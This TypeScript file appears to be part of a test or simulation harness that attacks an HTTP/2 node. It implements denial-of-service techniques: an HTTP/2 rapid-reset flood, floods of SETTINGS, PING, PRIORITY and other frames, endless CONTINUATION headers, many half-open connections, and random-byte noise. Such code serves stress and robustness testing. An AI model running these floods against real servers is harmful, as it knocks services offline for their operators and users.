/** Sends HTTP/2 frames that cost the node more than the sender: floods, and requests that never complete. */
import { randomBytes } from 'node:crypto';
import { between, pick } from '../../src/sim/draws.js';
import { type Attack, hold } from './attack.js';
import {
  callHeaders,
  END_HEADERS,
  END_STREAM,
  FRAME,
  frame,
  number32,
  RawConnection,
  readCall,
  reset,
} from './frames.js';
import { anyRequest } from './messages.js';

const FLOOD_FRAMES = 200_000;
const FRAMES_AT_ONCE = 1000;
const HALF_OPEN = 100;

async function flood(connection: RawConnection, next: (stream: number) => Buffer): Promise<void> {
  for (let sent = 0; sent < FLOOD_FRAMES; sent += FRAMES_AT_ONCE) {
    const frames = Array.from({ length: FRAMES_AT_ONCE }, (_, at) => next(2 * (sent + at) + 1));
    if (!(await connection.send(...frames))) return;
  }
}

/** Starts calls and resets them immediately, either after the headers or after the whole request. */
export async function rapidReset(attack: Attack): Promise<void> {
  const connection = new RawConnection(attack);
  await connection.greet();
  const { path } = anyRequest(attack.random);
  const headers = callHeaders(path);
  const request = { tail: true, glob: '/none' };
  const isWhole = attack.random() < 0.5;
  await flood(connection, (stream) =>
    Buffer.concat([
      isWhole ? readCall(stream, request) : frame(FRAME.headers, END_HEADERS | END_STREAM, stream, headers),
      reset(stream),
    ]),
  );
}

/** Floods the node with one kind of frame, with or without reading the responses. */
export async function frameFlood(attack: Attack): Promise<void> {
  const { random } = attack;
  const kinds = [
    frame(FRAME.settings, 0, 0),
    frame(FRAME.settings, 0, 0, Buffer.from([0, 1, 0, 0, 0, 0])),
    frame(FRAME.ping, 0, 0, Buffer.alloc(8)),
    frame(FRAME.priority, 0, 1, Buffer.alloc(5)),
    frame(FRAME.windowUpdate, 0, 0, number32(1)),
    frame(FRAME.data, 0, 1),
    frame(FRAME.pushPromise, END_HEADERS, 1, number32(2)),
    frame(between(random, 10, 255), 0, 0, Buffer.alloc(16)),
  ];
  const connection = new RawConnection(attack);
  await connection.greet(random() < 0.5);
  await connection.send(frame(FRAME.headers, END_HEADERS, 1, callHeaders(anyRequest(random).path)));
  const flooding = pick(random, kinds);
  await flood(connection, () => flooding);
}

/** Sends headers that never end, either as endless CONTINUATION frames or on many connections that then go silent. */
export async function halfHeaders(attack: Attack): Promise<void> {
  const headers = callHeaders(anyRequest(attack.random).path);
  const begin = frame(FRAME.headers, 0, 1, headers.subarray(0, between(attack.random, 0, headers.byteLength)));
  const open = async (): Promise<RawConnection> => {
    const connection = new RawConnection(attack);
    await connection.greet();
    await connection.send(begin);
    return connection;
  };
  if (attack.random() < 0.5) {
    const piece = frame(FRAME.continuation, 0, 1, Buffer.from([0, 1, 0x78, 1, 0x78]));
    await flood(await open(), () => piece);
  } else {
    await Promise.all(Array.from({ length: HALF_OPEN }, open));
    await hold(attack, 5000);
  }
}

/** Sends random bytes, either from the start or after a valid HTTP/2 preface. */
export async function noise(attack: Attack): Promise<void> {
  for (let connections = 0; connections < HALF_OPEN && !attack.signal.aborted; connections++) {
    const connection = new RawConnection(attack);
    if (attack.random() < 0.7) await connection.greet();
    const bytes = randomBytes(between(attack.random, 1, 20_000));
    const type = between(attack.random, 0, 9);
    await connection.send(attack.random() < 0.5 ? bytes : frame(type, between(attack.random, 0, 255), 1, bytes));
  }
}
